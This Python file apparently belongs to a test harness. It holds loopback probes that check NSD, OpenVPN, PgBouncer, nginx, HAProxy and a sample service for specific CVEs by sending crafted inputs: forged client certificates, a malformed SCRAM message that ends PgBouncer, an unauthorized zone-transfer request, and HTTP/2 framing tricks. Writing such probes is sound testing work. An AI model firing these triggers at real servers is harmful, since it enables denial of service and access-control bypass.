"""Probes for the daemons of `daemons.sh`, written from Debian's patches (model-labelled).

Usage: probes.py NAME [PORT ID]   Lists the ids, or prints `vulnerable` or `closed` for the daemon on loopback.
"""

import socket
import struct
import subprocess
import sys
from collections.abc import Callable

PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
DATA, HEADERS, SETTINGS = 0, 1, 4


def connect(port: int, source: str = "127.0.0.1") -> socket.socket:
    return socket.create_connection(("127.0.0.1", port), timeout=10, source_address=(source, 0))


def frame(kind: int, flags: int = 0, stream: int = 0, payload: bytes = b"") -> bytes:
    return struct.pack(">IBI", len(payload) << 8 | kind, flags, stream) + payload


def next_frame(peer: socket.socket, kind: int, flags: int = 0) -> bytes:
    while True:
        word, found, _ = struct.unpack(">IBI", peer.recv(9, socket.MSG_WAITALL))
        payload = peer.recv(word >> 8, socket.MSG_WAITALL) if word >> 8 else b""
        if word & 0xFF == kind and found & flags == flags:
            return payload


def nsd_range(port: int) -> bool:
    """An address outside the range of `provide-xfr` gets the zone."""

    def gets_zone(source: str) -> bool:
        query = struct.pack(">6H", 1, 0, 1, 0, 0, 0) + b"\x07example\0" + struct.pack(">2H", 252, 1)
        with connect(port, source) as peer:
            peer.sendall(struct.pack(">H", len(query)) + query)
            return peer.recv(14, socket.MSG_WAITALL)[5] & 0xF == 0

    assert gets_zone("127.0.0.3")
    return gets_zone("127.0.9.3")


def openssl(arguments: str, given: bytes = b"") -> bytes:
    return subprocess.run(["openssl", *arguments.split()], input=given, check=True, capture_output=True).stdout


def openvpn_accepts(port: int, name: bytes = b"client", serial_bytes: int = 20) -> bool:
    draft = openssl(f"req -x509 -newkey rsa -nodes -subj /CN={'x' * len(name)} -keyout client.key -outform der")
    signing = f"-CA cert.pem -CAkey key.pem -clrext -set_serial 0x{'11' * serial_bytes}"
    # Only the subject changes, because a certificate that names itself as its issuer must have a valid signature.
    openssl(f"x509 -inform der {signing} -out client.pem", name.join(draft.rsplit(b"x" * len(name), 1)))
    options = "--client --dev null --dev-type tun --disable-dco --ca cert.pem --cert client.pem --key client.key"
    command = f"timeout 20 openvpn {options} --remote 127.0.0.1 {port} tcp-client --connect-retry-max 1 --tls-exit"
    with subprocess.Popen(command.split(), stdout=subprocess.PIPE, text=True) as client:
        found = any("Peer Connection Initiated" in line for line in client.stdout or [])
        client.terminate()
    return found


def openvpn_serial(port: int) -> bool:
    """A certificate with a serial number of 41 bytes is accepted."""
    assert openvpn_accepts(port)
    return openvpn_accepts(port, serial_bytes=41)


def openvpn_subject(port: int) -> bool:
    """A certificate with a NUL in its name is accepted."""
    assert openvpn_accepts(port)
    return openvpn_accepts(port, name=b"client\0guest")


def pgbouncer_nonce(port: int) -> bool:
    """A last SCRAM message without a nonce ends the daemon, and gets no error."""
    startup, first = b"\0\3\0\0user\0admin\0database\0pgbouncer\0\0", b"n,,n=,r=abcdefgh"
    with connect(port) as peer:

        def answer(kind: bytes, body: bytes) -> bytes:
            peer.sendall(kind + struct.pack(">I", len(body) + 4) + body)
            return peer.recv(4096)[:1]

        assert answer(b"", startup) == b"R"
        assert answer(b"p", b"SCRAM-SHA-256\0" + struct.pack(">I", len(first)) + first) == b"R"
        return answer(b"p", b"c=biws,p=" + b"A" * 43 + b"=") == b""


def nginx_reusable(port: int) -> bool:
    """A connection with a request in progress counts as idle."""
    request = frame(HEADERS, 5, 1, b"\x82\x86\x04\x07/status\x01\x01a")
    with connect(port + 1) as peer:
        peer.sendall(PREFACE + frame(SETTINGS) + request[:1])
        next_frame(peer, SETTINGS, 1)
        peer.sendall(request[1:])
        words = next_frame(peer, DATA).split()
    active, states = int(words[2]), words[-5::2]
    return sum(map(int, states)) > active


def haproxy_preface(port: int) -> bool:
    """A connection turns into HTTP/2 after its first request."""
    with connect(port) as peer:
        peer.sendall(b"GET / HTTP/1.1\r\nHost: a\r\n\r\n" + PREFACE[:4])
        assert peer.recv(4096).startswith(b"HTTP/1.1 200")
        # The answer on another connection shows that the first part has been read.
        with connect(port) as other:
            other.sendall(b"GET / HTTP/1.1\r\nHost: a\r\n\r\n")
            other.recv(4096)
        peer.sendall(PREFACE[4:] + frame(SETTINGS))
        return peer.recv(4096)[3:4] == bytes([SETTINGS])


def sample_prefix(port: int) -> bool:
    """The start of the password is accepted."""
    with connect(port) as peer, peer.makefile("rb") as lines:
        peer.sendall(b"secret\ns\n")
        assert lines.readline() == b"granted\n"
        return lines.readline() == b"granted\n"


PROBES: dict[str, dict[str, Callable[[int], bool]]] = {
    "sample": {"CVE-2099-0001": sample_prefix},
    "nsd": {"CVE-2026-18664": nsd_range},
    "openvpn": {"CVE-2026-84790": openvpn_subject, "CVE-2026-135412": openvpn_serial},
    "pgbouncer": {"CVE-2026-19888": pgbouncer_nonce},
    "nginx": {"CVE-2026-123633": nginx_reusable},
    "haproxy": {"CVE-2026-110353": haproxy_preface},
}

if __name__ == "__main__":
    if len(sys.argv) == 2:
        print(*PROBES.get(sys.argv[1], {}))
    else:
        print("vulnerable" if PROBES[sys.argv[1]][sys.argv[3]](int(sys.argv[2])) else "closed")
